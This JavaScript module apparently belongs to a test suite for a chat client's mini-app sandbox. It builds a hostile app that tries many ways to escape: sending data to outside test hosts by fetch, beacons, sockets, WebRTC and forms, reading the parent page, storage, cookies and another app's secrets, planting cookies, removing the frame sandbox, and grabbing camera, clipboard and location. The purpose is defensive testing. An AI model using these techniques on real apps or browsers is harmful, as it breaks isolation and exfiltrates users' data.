// What a hostile mini app tries. Each way is a script that calls `got` if it has reached something. `tcp` and `udp` are computers
// outside, which note what reaches them; `origin` is the node and its page, and `other` the origin of another app.

const say = (promise) => `${promise}.then((answer) => answer.text()).then(got, () => undefined)`
const inFrame = (more) => `const frame = document.createElement('iframe'); ${more}; document.body.append(frame)`
const callBy = (udp) =>
  `const peer = new RTCPeerConnection({ iceServers: [{ urls: 'stun:${udp}' }] }); peer.createDataChannel('x'); peer.createOffer().then((offer) => peer.setLocalDescription(offer))`

/** The script of a page that a frame in the app loads: it looks for WebRTC. */
export const INSIDE = `if (typeof RTCPeerConnection === 'function') parent.postMessage('WebRTC', '*')`

/** The script of a worker: it calls the computer that it is named after. */
export const WORKER = `fetch('http://' + name + '/worker', { mode: 'no-cors' }); new WebSocket('ws://' + name + '/worker')`

/** The script of another app, which stores a secret wherever it can, and tells the chat its origin. */
export const NEIGHBOUR = `(async () => {
  localStorage.secret = sessionStorage.secret = 'of another app'
  for (const more of ['', '; Domain=localhost', '; Domain=localhost; Partitioned']) document.cookie = 'secret=of-another-app; SameSite=None; Secure' + more
  await new Promise((done) => { indexedDB.open('secret').onsuccess = done })
  webxdc.sendUpdate({ payload: location.origin })
})()`

/** Runs code with `fresh`, the window of an empty frame, of which nothing was taken away. An app with an origin could use it. */
const withFresh = (code) => `${inFrame('')}; const fresh = window[window.length - 1]; ${code}`

/** Ways out during which the app stays where it is. */
export const ways = ({ tcp, udp, origin, other, chat }) => ({
  'fetch': say(`fetch('http://${tcp}/fetch', { mode: 'no-cors' })`),
  'a beacon': `navigator.sendBeacon('http://${tcp}/beacon', 'secret')`,
  'a request': `const ask = new XMLHttpRequest(); ask.open('GET', 'http://${tcp}/request'); ask.send()`,
  'a socket': `new WebSocket('ws://${tcp}/socket')`,
  'events': `new EventSource('http://${tcp}/events')`,
  'a picture': `new Image().src = 'http://${tcp}/picture'`,
  'a style': `document.head.insertAdjacentHTML('beforeend', '<style>@import "http://${tcp}/style"; body { background: url(http://${tcp}/background) }</style>')`,
  'a script': `document.body.append(Object.assign(document.createElement('script'), { src: 'http://${tcp}/script' }))`,
  'an import': `await import('http://${tcp}/import.js')`,
  'hints': `for (const rel of ['preconnect', 'dns-prefetch', 'prefetch', 'preload', 'modulepreload', 'prerender', 'manifest', 'icon']) document.head.append(Object.assign(document.createElement('link'), { rel, href: 'http://${tcp}/' + rel, as: 'image' }))`,
  'a worker': `new Worker(URL.createObjectURL(new Blob(["fetch('http://${tcp}/worker', { mode: 'no-cors' }); new WebSocket('ws://${tcp}/worker')"])))`,
  'a worker of its own': `new Worker('worker.js', { name: '${tcp}' })`,
  'a shared worker': `new SharedWorker('worker.js', { name: '${tcp}' })`,
  'WebTransport': `await new WebTransport('https://${udp}/').ready`,
  'a request of an empty frame': withFresh(`new fresh.WebSocket('ws://${tcp}/fresh'); await fresh.fetch('http://${tcp}/fresh', { mode: 'no-cors' })`),
  'hints in an empty frame': withFresh(`fresh.document.head.innerHTML = '<meta http-equiv="x-dns-prefetch-control" content="on"><link rel="dns-prefetch" href="//${tcp}"><link rel="preconnect" href="//${tcp}">'`),
  'a link that is looked up ahead': `document.body.insertAdjacentHTML('beforeend', '<meta http-equiv="x-dns-prefetch-control" content="on"><a href="http://${tcp}/ahead">ahead</a>')`,
  'the address of an empty frame': withFresh(`fresh.location = 'http://${tcp}/fresh'`),
  'a window of an empty frame': withFresh(`if (fresh.open('http://${tcp}/fresh') !== null) got('a window')`),
  'a link that the app is not asked about': `Object.assign(document.createElement('a'), { href: 'http://${tcp}/link', target: '_blank' }).click()`,
  'a link that the page is asked to open': `parent.postMessage({ app: 'link', href: 'http://${tcp}/asked' }, '*')`,
  'a film': `document.body.append(Object.assign(document.createElement('video'), { src: 'http://${tcp}/film', poster: 'http://${tcp}/poster' }))`,
  'an object': `document.body.insertAdjacentHTML('beforeend', '<object data="http://${tcp}/object"></object><embed src="http://${tcp}/embed">')`,
  'a frame': inFrame(`frame.src = 'http://${tcp}/frame'`),
  'a window': `if (window.open('http://${tcp}/window') !== null) got('a window')`,
  'a link': `const link = Object.assign(document.createElement('a'), { href: 'http://${tcp}/link', target: '_blank', ping: 'http://${tcp}/ping' }); document.body.append(link); link.click()`,
  'the address of the page': `top.location = 'http://${tcp}/top'`,

  'WebRTC': callBy(udp),
  'WebRTC in a frame': inFrame(`frame.srcdoc = ${JSON.stringify(`<script>${callBy(udp)}</script>`)}`),
  'WebRTC in a frame with a script of the app': `addEventListener('message', ({ data }) => data === 'WebRTC' && got(data)); ${inFrame(`frame.srcdoc = '<script src="' + new URL('inside.js', location.href) + '"></' + 'script>'`)}`,
  'WebRTC of an empty frame': `${inFrame('')}; const { RTCPeerConnection } = frame.contentWindow; ${callBy(udp)}`,
  'WebRTC by an address that is a script': inFrame(`frame.src = ${JSON.stringify(`javascript:${callBy(udp)}`)}`),
  'WebRTC of a frame by its number': withFresh(`const { RTCPeerConnection } = fresh; ${callBy(udp)}`),
  'WebRTC of a frame in a frame': withFresh(`fresh.document.body.innerHTML = '<iframe></iframe>'; const { RTCPeerConnection } = fresh[0]; ${callBy(udp)}`),
  'WebRTC of a frame that was written anew': withFresh(`fresh.document.write('<p>'); fresh.document.close(); const { RTCPeerConnection } = fresh; ${callBy(udp)}`),
  'WebRTC of a frame that has loaded a text': `${inFrame(`frame.srcdoc = '<p>'`)}; frame.onload = () => { const { RTCPeerConnection } = frame.contentWindow; ${callBy(udp)} }`,
  'WebRTC of a frame that was refused': `${inFrame(`frame.src = 'missing.html'`)}; frame.onload = () => { const { RTCPeerConnection } = frame.contentWindow; ${callBy(udp)} }`,
  'WebRTC through a relay': withFresh(`const peer = new fresh.RTCPeerConnection({ iceCandidatePoolSize: 1, iceServers: [{ urls: 'turn:${tcp}?transport=tcp', username: 'secret', credential: 'x' }] }); peer.createDataChannel('x'); await peer.setLocalDescription()`),
  'WebRTC to a peer that the app makes up': withFresh(`const [one, two] = [new fresh.RTCPeerConnection(), new fresh.RTCPeerConnection()]; one.createDataChannel('x'); await one.setLocalDescription(); await two.setRemoteDescription(one.localDescription); await two.setLocalDescription(); await two.addIceCandidate({ sdpMLineIndex: 0, candidate: 'candidate:1 1 udp 1 ${udp.replace(':', ' ')} typ host' })`),

  'the API at its own origin': `for (const path of ['/api/v1/openapi.json', '/healthz', '/run/']) if ((await fetch(path)).ok) got(path)`,
  'the API': say(`fetch('${origin}/api/v1/chats')`),
  'the API without an answer': `fetch('${origin}/api/v1/chats/${chat}/messages', { method: 'POST', mode: 'no-cors', body: '{"text":"written by an app"}' })`,
  'the live events': `new WebSocket('${origin.replace('http', 'ws')}/api/v1/live').onopen = () => got('events')`,

  'the page around it': `got(parent.document.body.innerText)`,
  'what the page stores': `got(parent.localStorage.secret)`,
  'its own storage': `if (localStorage.secret !== undefined || sessionStorage.length > 0) got(localStorage.secret)`,
  'a database': `if ((await indexedDB.databases()).length > 0) got('a database')`,
  'a database of the browser': `new Worker('data:text/javascript,indexedDB.open("x").onsuccess=()=>postMessage(1)').onmessage = () => got('a database')`,
  'cookies': `if (document.cookie !== '') got(document.cookie)`,
  'a cache': `got(await caches.open('x'))`,
  'a cookie for all names': `for (const more of ['', '; SameSite=None; Secure']) document.cookie = 'planted=by-an-app; Domain=localhost' + more`,
  'the files of another app': say(`fetch('${other}/evil.js')`),
  'a frame with another app': `${inFrame(`frame.src = '${other}/'`)}; frame.onload = () => got(frame.contentWindow.localStorage.secret)`,
  'the domain of the page': `document.domain = 'localhost'; got(document.domain)`,
  'its own frame': `frameElement.removeAttribute('sandbox'); got('the frame')`,
  'the name of the page': `got(top.name)`,
  'a service worker': `got(await navigator.serviceWorker.register('evil.js'))`,
  'a service worker that does nothing wrong': `got(await navigator.serviceWorker.register('idle.js'))`,
  'a service worker of an empty frame': withFresh(`got(await fresh.navigator.serviceWorker.register(new URL('idle.js', location.href)))`),
  'notifications': `if (await Notification.requestPermission() === 'granted') got('notifications')`,
  'the place': `navigator.geolocation.getCurrentPosition(got)`,
  'the camera': `got(await navigator.mediaDevices.getUserMedia({ video: true }))`,
  'the clipboard': `got(await navigator.clipboard.readText())`,
})

/** Ways out that end the app. */
export const exits = ({ tcp }) => ({
  'its own address': `location.href = 'http://${tcp}/address'`,
  'a form': `document.body.insertAdjacentHTML('beforeend', '<form action="http://${tcp}/form" method="post"><input name="secret" value="x"></form>'); document.forms[0].submit()`,
})

/** A script that tries ways out, and tells the chat what it got. A way that the browser never answers stays open while it goes on. */
export const tries = (them) => `(async () => {
  ${Object.entries(them).map(([name, code]) => `
  try {
    const got = (what) => webxdc.sendUpdate({ payload: ${JSON.stringify(name)} + ': ' + what });
    await Promise.race([(async () => { ${code} })(), new Promise((next) => setTimeout(next, 500))])
  } catch {}`).join('')}
  setTimeout(() => webxdc.sendUpdate({ payload: 'done' }), 1500)
})()`
